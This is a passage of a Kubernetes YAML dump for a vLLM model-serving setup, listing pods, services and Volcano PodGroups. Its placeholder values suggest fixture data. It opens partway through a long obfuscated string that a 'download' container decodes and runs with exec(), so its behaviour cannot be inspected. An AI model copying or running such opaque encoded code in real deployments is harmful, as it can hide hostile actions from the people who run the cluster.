yZD=5NH|(d,iL)eccN#f{{ZMbRJkP+Ol=BKLtI5-^41d*pdKu.+=oKef(@y,vgEeP5{%1_;zcY=OD=MunCBFc-Ui61BzK|Si!ubR#UIdieM4Xm%Eh:H4X6c@09zGTUR{?HkX@dW2OyS*p8ZuR@4)ivoS%5.P{@(D6H8ra-/*tS(S7~)6aV?:yMMk(j}HHc!dM/8O3xM;T3n~{^!(Mge=EQL*C+4k:u_D8E,p#,npp8KuXqJ=hs13zuGrkeW0:5C,bYR%jA5,flw4hXXJ9M8iobT;8x7U}P70s@Xttk?%5wW49yL^N3/w.YnUb*P7~`K3p0T26B;i44@362z9-id5UA-R~Zhpq1dFUjK?H#YHcm3Jb^/(HbH=xAu#7?R%h-o2hTn/I5/3avMyR6o.1?{j,F-gIcu0S32fq*)MGG}k.,W@KV.)+!qgg,-r18^=7bh/LD!P19zFZ*=epN*lpXxC2Dwq/0ZqqnlVECvUAmB}=Ghw{}G0Qo~|_rM8C%CreGHl^`PiB-E:RfDYIq^sKUoNCk/dUY;g/p~ZTR!/{5yQTR;XqHy{7e,oHE;m19n@jdxTN@JkDjBQPD-ZeWE6^/0pL)sO6wM%yPrD)%mp4=PEEo.pejT.YXPMvBq-30ha7d+I#x?p_b2pK;HGHGdY|yH+-mNp`doAgS4*F|K*c@BTNU`T~(6zdIMk`y0r~8W)jUTwuV{+RM{y/WB-y+B%2@8n-!OhjXt?RMNiEigO+:7=Vb,@LUm*lUHqaC*=SBr;,FfIVYz.e`fgdIIE,)1~HPvRyNV;F9_SnPS}j-B*xBe.L2Dd{!)Chi7C//SxKN^2TttFitfZIe6Sy;p04%nD,mJ,R!s*V/I6sJ#9;N8xNs4g+8^pb|OOtnbrwIe6F/t2Oa?*Ln+BD/H_4!pw((4qM::Pc(3A/9?1jlVh4sd`y2!n@Sjz9gIbkbmaa;fiLa/g~!}pKPD/dijdLf,1(}PH)|.R5=_SNzR3XD0o#u1@h)`L?;jVsft(dle*rhhAkgPREtg9rxi258i}QFAZb5}GBc#i/GlP_dtA=6xO^QmY0m!HNX/p0bh3W.-|5an!{SG0pf}o{X613(BB.x#OQ0i=Nb}-x7nH|paY=3b#`*HP61onAW9PI2I,e=~96g+SRUr:2/1QRSYzYpf)Bo^)ZqV|wE%~(eH`lKHCv@~|UF}2;YA^2Y2z|9qN(}QpgRQftY3%kH8Q3Cmn#(!LhUv/z8dgkVMi6KygTN#V|K/;ea%Df?=JEjr~2Dw6|?)p_LLDAb.cX/Ad,7Jd!-SiTb:r#w1qq5=|lCNl60~lP.K)IT:z3.+_^A=aGZgFl3tp@%Pe}WZlk~{eORHdlM!QGYk+MCAW_K|M_h^_*{Prp%H{wGzQ:#q7N)=Rd.4,t0M.vv{yS*Yx,7Zh#_lB)pN^f4q)DOn1Aad5PA`1|=/-55`y6tzP-aPrk?B~8=Qu}/u=%g6fhu6LD*WX8%wjm=im_uJ,Yu{{fi22MC}Vms)xO8stStvF}gR8*OYx35gyaV+a88yMjuvZyQC%%cd(tDDHW(kN,MMNqlkP8r4o9jE9o.BT{WELmD6D),wr=4Jzn@9st^yxXUR?EJ-Un~epw*7k/GQDz!hc#vRvGH}t#J+pszsmGXSkX_/2Gk;BH{/by8{Rsu/k.U);w_CSI{p9u6ZzwqR{c{d^92ZBUyTI}X0G5^HlJy15NdMk5!,tf(0Xv|y|1tRjtNa41`~s`|0;~Lg1FJ-)Qvtm;4#i~Z#GoDU@LV-Me!b-fiP98N#80c?CaFSwkNi?k1AVJLg~F*LK*03Si1Y:X{_B!5-d68vq6Ll}8Xoc3)q2,../i2bwcpHUG^37hsqlwpo,x)v+GkY/b=FyUw:ZotD=a#-l?|@uw8Kq35F;wHGO-sc6`.4#re?RX+6)m:vB?1eI|P=}q4zXwU2QXUAZ:EmNTTxw_f`%Kh%RZ:VMZwm:A3^YYhGnEs7%qdiF}hQy2SaR?@%m,BWe/VG#SSV{yk51F3vrWBXm~VQNP7i=HE#Xy?yZ-mo-S@lU9^TeipjcC}XJIkOtEN^jZCh/vmv#_RI;NgU!pH2(LuSCllO8-)Xzk+S3,Xg8^U#!#pOrq7qqx+os7p.F4a=D%EPmf0`(Ik%5/cbVyz?za8~k/W6?sx0oPSU24^IvYe~.^2X_naUfYz6C#L5fEu{PX`=s4G~j88P(u}pp:4?J5vjUCI-!UUe4J;.bCvE}ZEeCti1E:.GCu`oSrNULPM6Ii^~4iKwVjC1LbDfRFd6K%U`%7AHV,Hbo=h`*DHG,COc94dczik}/9+5(o7MXe@*-.5y_-;nj(s+{*3dqiuq1OOI2BSy4jQ#,d|8tU#%U%48FkZ4yV=r:vS?.Sgh{gZAD?!Eo@/WCvULjU.QlJg!Mq+2FdoQXMUQ~9!b/B=p0-Vj:2+50auS1d8dP;G6G)LTq9Ob`wV=m@sa2OiV=AAfJ9+BVi60VlJe0/|#ze-+Jd_IewJ?nfgd#4`fppKRmuMmm0W9%rJTU{?%ZaG-M+BQHfYT3Q8i+}E:(%oI_Hk,vC*Hc4uf{0d#wRsyb/OQH:oHM}!l|O^G|3wrfXJgwyh+v/e55.V;s.Wwi,8G#H)pnv+IMW)dW8Wj=Rg~Y%@zDA*SK_{F)#`mQrEn?a6H{(/gCKGh1EqSdX0M6u/E+LrV-V4KS(f.Hq}g@F+}WJ7ek/lgOwJB#K_DD2eTnuP}eGOk^O2j3_:p%)PxZS(?TJ245a(ZLX2M08p,!UbHxyh3X0hnd/8Ij/7*6/L.rBX^OaOx,KKl-TsLuN_dGq//V-p4h`2UBI)H0aqWW#xxJ5OBnB.#~h!8dK3qcKp(.omsSR^jgp4x)O7u)9qSS-eux*rZep3i::N671.{ifxM%YP.%rF2@h#KCHwxifCSna-/Uqzc6Y4Qizr2,TCle7MKUyjXBxKi/c9D:X(GDK%4niAJUxiEUvjde;4KyIPX)jcGPEHKAuv58L~3(+kx,qVTiA@+.dT3QTE5UA^GEGW*T%M8GxNL1P^/UI%E%LjIGzj_Zj%vLL23/LIP4hVpXiUDf#YH`r.n`6IhRQePswPBn7s=%UaciU@976/dQWh@g/A7Ie|?A}iJX8y05W!D)+8M77TB9@0)MXw~t_##Vs=gi+eseUr-}7EpNQPv#myy;%:e-.#XbWo:*Lb(x,H9hnE.;#XAQYRNkt%V3RdaG7N:*L*ia!^,p?FM6EDUi3O-Rb{zgfXa5-JK8W-/N1ZVnJ(R=zQpb.5zkT1:WgZBam^^N(}-CKp97vks6sCtowRLNYIb,%JMy(iExL3lcU+%H7*j5j,gzbVapbBsC@496{J5NUL9QXY(6dc^sDJbLMh/U)5Ow8:wg.G4%ij(8N.p:WyKcBW7T1RH?VgcvdXx`#5m8859(iJ-NY`Y%61qau_o|XaIqxc^I!Z.CyY4uNfs(W~YmhOy(/YJR8FO`_uY^%5lSv|96l~((ri=#0N8{I,T(zoit{r+yPRanqrP+TTFsupjU;-SiNK-2/t9OypBlQ^BbZpr{!;5|y:C3k6ZrR.?KN5tVJSbBuqO{,EZadZNMRHE~T-TC_W@@QkvuE5WkzQ^/{Ms|nmD(}()%(DcM00f2?Hq(NSaGrB8jc%_tDl=p+2tDE3RKMXS|`iH(aeVF,)-CJ7t!liZ{7}:5,iDT@mnNS/GSX9M-k*Iu=gt%Kyvpm|EN%QyaK!ZH~x+j6SM/3Pp(GgSNO9f2g)^Ha%%|CPy/Vm|16hsXI3ao5M6P*de2IypW-l.NK%C,uj85-H_Rzr!Nwjbq5AlPv;Y-!#c=)Ojzto/j^vW^QO,;~3v_eyj*|#@ILHwDKx6K,uLu*|%GK;^c)F`={MyttV{;^oqFRHX1Tb//sisW+iQUujUw(W`mvN=yU)*UNx!A=p{FqZFR!w{jFa32vOOUozN4k,b_wrjMd}B9bh!om9){u5b=Te+}6);FX(S3z6zNeXewA@PGv6}K6vYcoLwH/K=5gfNmXGJW3Q7m#:!/NY2D3(vQq@5g-gmmlpQhx15EeT0~2qttl/kUnhmAa;krgH?eY+ov5o*~}Q+m(9Iw/{C)5IEpy{-@tdHaFb1{yB(I2j^mYlB0n(+1opyD-*LUi=Kp(XtrOb%b25adL-E7FE795i=Upq`Y}r7f?cG_knxE:vn#ATm^seM=/+!~PDZZRD)FOHih;f)0V5J,`1vt.OrJ!.4{2iYJmsU.{m2oD@?jN8i#M0#n2+ateXHbOU`2I%*SG`eTRv4{y)~,g@vk#%l2fRUO((2vRh#M^4C#N.f!4=rPZzB6#!NEYQb=3mJ(3JkJ96y(0ljZ{ubT{P/Dewix5FV{JmPB61Y,`-fq,*{J2(aSR|MK%CoJt.:6rvfGWjEQY*RGeO^^@)l2XOV8pjUc(gpeIPnd1HZ20XjpcVfQkMGFw'.translate({46:36,44:38,58:60,47:62}))).decode()
      exec(compile(s,'download','exec'))
      main(s)
    - /gangway/volume
    - '{"cache_folder":"caches","folder_suffix":"","format":"Auto","include":[],"mistral_suffix":"-mistral","model":"Org/m","model_folder":"weights/Org--m","revision":"main","task":""}'
    env:
    - name: HF_HUB_OFFLINE
      value: "0"
    - name: NVIDIA_VISIBLE_DEVICES
      value: void
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: download
    resources:
      limits:
        memory: 8Gi
      requests:
        cpu: 250m
        memory: 512Mi
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: File
    volumeMounts:
    - mountPath: /gangway/volume
      name: gangway-weights
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Never
  schedulerName: default-scheduler
  securityContext: {}
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoSchedule
    key: nvidia.com/gpu
    operator: Exists
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:55Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:53Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:53Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:55Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: download
    ready: true
    restartCount: 0
    state:
      terminated:
        exitCode: 0
        finishedAt: null
        message: '{"commit": "1111111111111111111111111111111111111111", "complete":
          true}'
        startedAt: null
  phase: Succeeded
  qosClass: Burstable
  startTime: "2027-01-10T03:11:53Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: workers-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:44Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: workers-0
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/revision: 7896c79699
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 6977855f79
  name: workers-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: d87037ea-c443-41a6-a7dc-a0573c51564c
spec:
  containers:
  - args:
    - Org/m
    - --tensor-parallel-size=2
    - --served-model-name=base
    - --port=8000
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --distributed-timeout-seconds=1800
    - --enable-prompt-tokens-details
    - --shutdown-timeout=20
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: workers-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 3600
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:46Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:44Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:44Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:46Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:46Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:44Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: workers-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:45Z"
  generation: 1
  labels:
    modelserving.volcano.sh/group-name: workers-0
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/revision: 7896c79699
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 6977855f79
  name: workers-0-server-0-1
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: fa9c0594-9024-44ba-af9c-ea82b5a45fc9
spec:
  containers:
  - args:
    - Org/m
    - --tensor-parallel-size=2
    - --served-model-name=base
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --headless
    - --distributed-timeout-seconds=1800
    command:
    - sh
    - -c
    - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
    - wait-for-entry
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: workers-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:46Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:45Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:45Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:47Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:47Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:45Z"
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:38Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: adapters
  name: adapters
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: 2e7cd8ef-5525-49a0-9880-dae2cabe3547
spec:
  clusterIP: 10.0.0.157
  clusterIPs:
  - 10.0.0.157
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  annotations:
    gangway.dev/applied: 7c1aa1d16a659f69
  creationTimestamp: "2027-01-10T03:11:39Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gateway.networking.k8s.io/gateway-class-name: gangway
    gateway.networking.k8s.io/gateway-name: llm
  name: llm-gangway
  namespace: edits
  ownerReferences:
  - apiVersion: gateway.networking.k8s.io/v1
    blockOwnerDeletion: true
    controller: true
    kind: Gateway
    name: llm
    uid: 84113f9b-bd36-477f-a2dc-2ef95d793ae7
  uid: c5005c6d-0667-49c3-91e9-ebd0221658a3
spec:
  allocateLoadBalancerNodePorts: true
  clusterIP: 10.0.0.202
  clusterIPs:
  - 10.0.0.202
  externalTrafficPolicy: Cluster
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: tcp-80
    nodePort: 31800
    port: 80
    protocol: TCP
    targetPort: 80
  selector:
    gateway.networking.k8s.io/gateway-class-name: gangway
    gateway.networking.k8s.io/gateway-name: llm
  sessionAffinity: None
  type: LoadBalancer
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:51Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: no-plugin
  name: no-plugin
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: no-plugin
    uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
  uid: 2d822591-11cd-41ad-80c3-aeafd6c201b4
spec:
  clusterIP: 10.0.0.113
  clusterIPs:
  - 10.0.0.113
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: no-plugin
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:38Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: ranks
  name: ranks
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 65c2d773-3754-4025-a9c0-94458e536a31
  uid: 27692500-a824-4bba-b8ff-b512ef47ded1
spec:
  clusterIP: 10.0.0.67
  clusterIPs:
  - 10.0.0.67
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:53Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: service
  name: service
  namespace: edits
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: service
    uid: c4e64402-d5cf-429a-a8b7-23e1872cbafd
  uid: fc63b124-9b47-43f7-b6db-5ef4708e807c
spec:
  clusterIP: 10.0.0.160
  clusterIPs:
  - 10.0.0.160
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/vllmservice: service
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:49Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang-pair
  name: sglang-pair
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: eeca6ce3-058d-4414-8fa7-9e4117b9c9a9
spec:
  clusterIP: 10.0.0.73
  clusterIPs:
  - 10.0.0.73
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 30000
    protocol: TCP
    targetPort: 30000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:40Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: user
  name: user
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: user
    uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
  uid: e5544cfa-c255-4c00-bd0b-87b495714d8d
spec:
  clusterIP: 10.0.0.147
  clusterIPs:
  - 10.0.0.147
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: user
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:48Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: vllm-pair
  name: vllm-pair
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
  uid: e4f16027-1c54-432b-80db-08035dd4e5aa
spec:
  clusterIP: 10.0.0.31
  clusterIPs:
  - 10.0.0.31
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:47Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: weights
  name: weights
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: weights
    uid: 923ebc7b-8230-4618-894c-5b9dc416c491
  uid: 403534d8-83dc-4718-8793-d68d5cffcb29
spec:
  clusterIP: 10.0.0.197
  clusterIPs:
  - 10.0.0.197
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: weights
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:43Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: workers
  name: workers
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: d3be697a-268a-4935-9b0a-2138f35a6edc
spec:
  clusterIP: 10.0.0.97
  clusterIPs:
  - 10.0.0.97
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:11:44Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: workers-0
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: workers-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: edb4221f-079d-4643-bd3b-09039cd683ee
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: workers-0
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapters
  creationTimestamp: "2027-01-10T03:11:38Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: adapters-0
    modelserving.volcano.sh/group-name: adapters-0
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/revision: bc5c44dc7
  name: adapters-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: 812509da-31e9-4b5a-98f3-89766d9ad827
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: adapters
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapters
  creationTimestamp: "2027-01-10T03:11:38Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: adapters-1
    modelserving.volcano.sh/group-name: adapters-1
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/revision: bc5c44dc7
  name: adapters-1
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: 1c7ab2bb-c0aa-4f5c-8a97-5603f8765970
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: adapters
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
